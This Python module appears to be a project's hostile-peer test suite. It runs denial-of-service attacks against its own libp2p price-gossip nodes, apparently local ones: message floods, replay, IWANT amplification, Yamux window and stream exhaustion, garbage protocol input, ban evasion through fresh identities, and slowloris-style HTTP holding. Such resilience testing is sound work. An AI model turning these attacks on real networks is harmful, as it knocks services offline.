"""The attacks, one function each. `python -m hostile.attacks ORDER` runs one.

Peer attacks take a `Visit`, an accepted connection, and restart after each disconnect until the
time is up. Unauthenticated attacks take the node's addresses.
"""

from __future__ import annotations

import collections
import json
import logging
import os
import random
import sys
import time
from collections.abc import Awaitable, Callable, Mapping
from functools import lru_cache
from typing import Any, Final

import trio
from libp2p.pubsub.pb import rpc_pb2

from gossip_price.core.wire import (
    HourRequest,
    HoursRequest,
    ReportsRequest,
    SyncRequest,
    encode_sync_request,
)
from gossip_price.network.document import Document
from gossip_price.proofs.types import Observation, Report, Vote
from hostile.attacker import (
    DATA,
    FRAME_BYTES,
    PING,
    PING_FRAME,
    SYN,
    WINDOW_UPDATE,
    Identity,
    Visit,
    make_frame,
    make_muxer_frame,
    visit,
)
from support.protocol.crafted import pack

#: A valid protocol message with no content.
EMPTY: Final = pack()
#: Delay before reconnecting after a disconnect.
_RECONNECT_S: Final = 0.5
#: The largest Yamux frame body that fits into one Noise message.
_BODY: Final = bytes(65_535 - 16 - 12)


def make_large_data() -> bytes:
    """Return a 900 KB message that nodes forward: two observations for an unknown epoch."""
    prices = os.urandom(450_000)
    return pack(*(Observation(os.urandom(32), 0, member, prices, bytes(65)) for member in (0, 1)))


# --- gossip ----------------------------------------------------------------------------------


async def send_tiny_messages(visit: Visit, *, messages: int) -> None:
    """Send one frame that contains `messages` unsigned messages, then stay connected."""
    stream = await visit.join()
    author = visit.identity.id.to_bytes()[:1]
    await stream.write(
        make_frame(
            *(
                rpc_pb2.Message(
                    topicIDs=[visit.identity.topic], from_id=author, seqno=number.to_bytes(2, "big")
                )
                for number in range(messages)
            )
        )
    )
    visit.done["frames"] += 1
    await trio.sleep_forever()


async def flood(visit: Visit, *, kind: str, rate: float) -> None:
    """Send `rate` frames per second of one of the kinds in `_KINDS`."""
    stream = await visit.join()
    number = int(trio.current_time() * rate)
    while True:
        await stream.write(_make_numbered(kind, visit.identity, number))
        visit.done["frames"] += 1
        number += 1
        await trio.sleep_until(number / rate)


def _make_empty(identity: Identity) -> bytes:
    return make_frame(identity.sign_message(EMPTY))


def _make_badly_signed(identity: Identity) -> bytes:
    message = identity.sign_message(EMPTY)
    message.signature = message.signature[:-1] + bytes([message.signature[-1] ^ 1])
    return make_frame(message)


def _make_large(identity: Identity) -> bytes:
    return make_frame(identity.sign_message(make_large_data()))


def _make_padded(identity: Identity) -> bytes:
    """Return a message whose unsigned `key` field is padded to fill a whole frame."""
    message = identity.sign_message(EMPTY)
    message.key = bytes(1)
    message.key = bytes(FRAME_BYTES - rpc_pb2.RPC(publish=[message]).ByteSize())
    return make_frame(message)


def _list_observations(identity: Identity) -> list[Observation]:
    """Return four observations with random prices for the current round."""
    return [
        identity.network.observation(identity.member, identity.round_index, 10**18 + number)
        for number in random.sample(range(10**9), 4)
    ]


def _list_votes(identity: Identity) -> list[Vote]:
    """Return 16 votes for reports that do not exist."""
    epoch = identity.document.hash
    round_ = identity.network.round(identity.round_index)
    return [
        identity.network.vote(Report(epoch, round_, os.urandom(32)), identity.member)
        for _ in range(16)
    ]


def _make_observations(identity: Identity) -> bytes:
    return make_frame(identity.sign_message(pack(*_list_observations(identity))))


def _make_votes(identity: Identity) -> bytes:
    return make_frame(identity.sign_message(pack(*_list_votes(identity))))


def _make_round(identity: Identity) -> bytes:
    message = pack(*_list_observations(identity), *_list_votes(identity))
    return make_frame(identity.sign_message(message))


def _make_proposal(identity: Identity) -> bytes:
    """Return an invalid proposal, in which one key signed every member's observation."""
    proposal = identity.network.signed(identity.round_index, members=(identity.member,))
    return make_frame(identity.sign_message(pack(proposal)))


def _make_subscriptions(_identity: Identity) -> bytes:
    return make_frame(subscribe=[f"topic-{os.urandom(8).hex()}" for _ in range(4000)])


def _make_control(identity: Identity) -> bytes:
    control = rpc_pb2.ControlMessage()
    known = control.ihave.add(topicID=identity.topic)
    known.messageIDs.extend([os.urandom(47) for _ in range(5000)])
    for _ in range(500):
        control.graft.add(topicID=identity.topic)
        control.prune.add(topicID=identity.topic)
    return make_frame(control=control)


_KINDS: Final[dict[str, Callable[[Identity], bytes]]] = {
    "empty": _make_empty,
    "badly signed": _make_badly_signed,
    "large": _make_large,
    "padded": _make_padded,
    "observations": _make_observations,
    "votes": _make_votes,
    "observations and votes": _make_round,
    "proposals": _make_proposal,
    "subscriptions": _make_subscriptions,
    "control": _make_control,
}


@lru_cache(maxsize=128)
def _make_numbered(kind: str, identity: Identity, _number: int) -> bytes:
    return _KINDS[kind](identity)


async def replay(visit: Visit, *, rate: float) -> None:
    """Resend the honest nodes' most recent messages in a loop."""
    stream = await visit.join()
    while True:
        for message in visit.received[-200:]:
            await stream.write(make_frame(message))
            visit.done["frames"] += 1
            await trio.sleep(1 / rate)
        await trio.sleep(0.1)


async def ask_everything(visit: Visit, *, rate: float) -> None:
    """Send `rate` valid sync requests per second and read no responses."""
    protocol = f"/gossip-price/{visit.identity.network_id[:16]}/sync/1.0.0"
    now_s = int(time.time())
    requests: tuple[SyncRequest, ...] = (
        HoursRequest(now_s // 86_400),
        HourRequest(now_s // 3_600),
        ReportsRequest(tuple(os.urandom(32) for _ in range(64))),
    )
    while True:
        for request in map(encode_sync_request, requests):
            stream = await visit.open(protocol)
            await stream.write(len(request).to_bytes(4, "big") + request)
            visit.done["requests"] += 1
            await trio.sleep(1 / rate)
            await stream.reset()


async def want_one_message(visit: Visit, *, times: int) -> None:
    """Publish one large message, request it `times` times with IWANT, and read nothing."""
    stream = await visit.join()
    message = visit.identity.sign_message(make_large_data())
    await stream.write(make_frame(message))
    await trio.sleep(1)  # Let the node validate and cache the message.
    visit.stop_reading()
    author = message.from_id
    number = message.seqno
    # Try the specification's message id and the variants that py-libp2p has used.
    for id_ in (author + number, number + author, (author + number).hex().encode()):
        control = rpc_pb2.ControlMessage()
        control.iwant.add().messageIDs.extend([id_] * times)
        await stream.write(make_frame(control=control))
        visit.done["wanted"] += times
    await trio.sleep_forever()


# --- Yamux and the socket --------------------------------------------------------------------


async def never_read(visit: Visit) -> None:
    """Subscribe, then stop reading from the socket."""
    await visit.join()
    visit.stop_reading()
    await trio.sleep_forever()


async def ignore_window(visit: Visit, *, megabytes: int) -> None:
    """Send data beyond a ping stream's receive window without reading the echoes."""
    stream = await visit.open(PING)
    visit.stop_reading()
    frame = make_muxer_frame(DATA, 0, stream.muxed_stream.stream_id, len(_BODY), _BODY)
    for _ in range((megabytes << 20) // len(frame)):
        await visit.write_muxer(frame)
    await trio.sleep_forever()


async def ping_the_muxer(visit: Visit, *, megabytes: int) -> None:
    """Send 12-byte Yamux pings and read no responses."""
    visit.stop_reading()
    frames = make_muxer_frame(PING_FRAME, SYN, 0, 1) * 5000
    for _ in range((megabytes << 20) // len(frames)):
        await visit.write_muxer(frames)
    await trio.sleep_forever()


async def open_streams(visit: Visit, *, rate: int, half_negotiated: bool) -> None:
    """Open streams and abandon them, either idle or midway through protocol negotiation."""
    payload = b"\x13/multistream/1.0.0\n\x20/ipfs/" if half_negotiated else b""
    stream = 100_001
    while True:
        frames = b""
        for _ in range(rate // 20):
            frames += make_muxer_frame(WINDOW_UPDATE, SYN, stream, 0)
            frames += make_muxer_frame(DATA, 0, stream, len(payload), payload) if payload else b""
            stream += 2
        await visit.write_muxer(frames)
        visit.done["streams"] += rate // 20
        await trio.sleep(0.05)


async def talk_nonsense(visit: Visit, *, protocols: list[str]) -> None:
    """Send garbage, oversized lengths and stalled input on all these protocols concurrently."""
    own = f"/gossip-price/{visit.identity.network_id[:16]}"
    payloads: tuple[tuple[Callable[[], bytes], float], ...] = (
        # not a secret
        (lambda: os.urandom(random.choice((1, 10, 1000, 60_000))), 0.02),  # noqa: S311
        (lambda: b"\xff\xff\xff\xff\x7f" + bytes(50_000), 0.05),
        (lambda: b"\x80\x02" + os.urandom(256), 0.02),
        (lambda: b"\x00", 5.0),
    )

    async def talk(protocol: str, payload: Callable[[], bytes], pause_s: float) -> None:
        while not visit.muxer.is_closed:
            try:
                with trio.move_on_after(8):
                    stream = await visit.open(protocol.format(own=own))
                    await stream.write(payload())
                    await trio.sleep(pause_s)
                    await stream.reset()
            # py-libp2p raises various errors for a closed stream.
            except Exception:  # noqa: BLE001
                visit.done["streams closed"] += 1
                await trio.sleep(pause_s)

    async with trio.open_nursery() as nursery:
        for protocol in protocols:
            for payload, pause_s in payloads:
                nursery.start_soon(talk, protocol, payload, pause_s)


# --- unauthenticated attacks -----------------------------------------------------------------


async def send_endless_lines(
    node: Mapping[str, str], done: collections.Counter[str], *, announced: int, connections: int
) -> None:
    """Before the handshake, send a multistream-select message declared as `announced` bytes."""
    host, port = node["p2p"].split("/")[2:5:2]

    async def send(source: str) -> None:
        while True:
            try:
                stream = await trio.open_tcp_stream(host, int(port), local_address=source)
                async with stream:
                    await stream.send_all(_encode_length(announced))
                    done["connections"] += 1
                    for _ in range(128):  # 8 MB
                        await stream.send_all(bytes(65_536))
                        done["bytes"] += 65_536
                    await stream.receive_some(1)
            except (OSError, trio.BrokenResourceError):
                done["disconnected"] += 1
            await trio.sleep(_RECONNECT_S)

    async with trio.open_nursery() as nursery:
        for number in range(connections):
            nursery.start_soon(send, f"127.0.{1 + number // 20}.{2 + number % 20}")


async def hold_http(
    node: Mapping[str, str], done: collections.Counter[str], *, manner: str, connections: int
) -> None:
    """Hold HTTP connections open without completing a request.

    `manner` is `silent` (no data), `partial` (half a request) or `trickle` (one byte per second).
    """
    host, port = node["http"].removeprefix("http://").split(":")

    async def hold(source: str) -> None:
        while True:
            try:
                stream = await trio.open_tcp_stream(host, int(port), local_address=source)
                async with stream:
                    done["connections"] += 1
                    if manner != "silent":
                        await stream.send_all(b"GET /livez HTTP/1.1\r\nHost: x\r\nX-A: ")
                    while manner == "trickle":
                        await stream.send_all(b"a")
                        await trio.sleep(1)
                    await stream.receive_some(1)
            except (OSError, trio.BrokenResourceError):
                done["disconnected"] += 1
            await trio.sleep(_RECONNECT_S)

    async with trio.open_nursery() as nursery:
        for number in range(connections):
            nursery.start_soon(hold, f"127.0.9.{2 + number % 200}")


def _encode_length(length: int) -> bytes:
    encoded = b""
    while length >= 128:
        encoded += bytes([length & 127 | 128])
        length >>= 7
    return encoded + bytes([length])


# --- running an attack -----------------------------------------------------------------------

OF_PEERS: Final[tuple[Callable[..., Awaitable[None]], ...]] = (
    send_tiny_messages, flood, replay, want_one_message, ask_everything, never_read, ignore_window,
    ping_the_muxer, open_streams, talk_nonsense,
)  # fmt: skip
WITHOUT_KEY: Final[tuple[Callable[..., Awaitable[None]], ...]] = (send_endless_lines, hold_http)


async def run_attack(order: Mapping[str, Any], done: collections.Counter[str]) -> None:
    """Attack all target nodes concurrently for the configured duration."""
    attack = {each.__name__: each for each in OF_PEERS + WITHOUT_KEY}[order["attack"]]
    document = Document.parse(order["document"])
    vote = bytes.fromhex(order["vote"])

    async def attack_as_peer(node: Mapping[str, str]) -> None:
        while True:
            # A non-member uses a new identity for each connection, so its bans do not apply.
            secret = bytes.fromhex(order["secret"]) or os.urandom(32)
            try:
                identity = Identity(secret, document, vote)
                async with visit(node["p2p"], identity, done) as inside:
                    await attack(inside, **order["options"])
            # py-libp2p raises various errors on disconnect.
            except Exception as error:  # noqa: BLE001
                done[f"disconnected or refused: {type(error).__name__}"] += 1
            await trio.sleep(_RECONNECT_S)

    async def attack_without_key(node: Mapping[str, str]) -> None:
        await attack(node, done, **order["options"])

    with trio.move_on_after(order["seconds"]):
        async with trio.open_nursery() as nursery:
            for node in order["nodes"]:
                nursery.start_soon(
                    attack_as_peer if attack in OF_PEERS else attack_without_key, node
                )


def main() -> None:
    """Wait for `begin` on stdin, run the attack, and print the action counts as JSON."""
    logging.disable()  # py-libp2p logs a traceback for every disconnect.
    order = json.loads(sys.argv[1])
    print("ready", flush=True)
    if sys.stdin.readline() == "begin\n":
        done: collections.Counter[str] = collections.Counter()
        trio.run(run_attack, order, done)
        print(json.dumps(done), flush=True)
    os._exit(0)  # Exit without waiting for py-libp2p's threads and sockets.


if __name__ == "__main__":
    main()
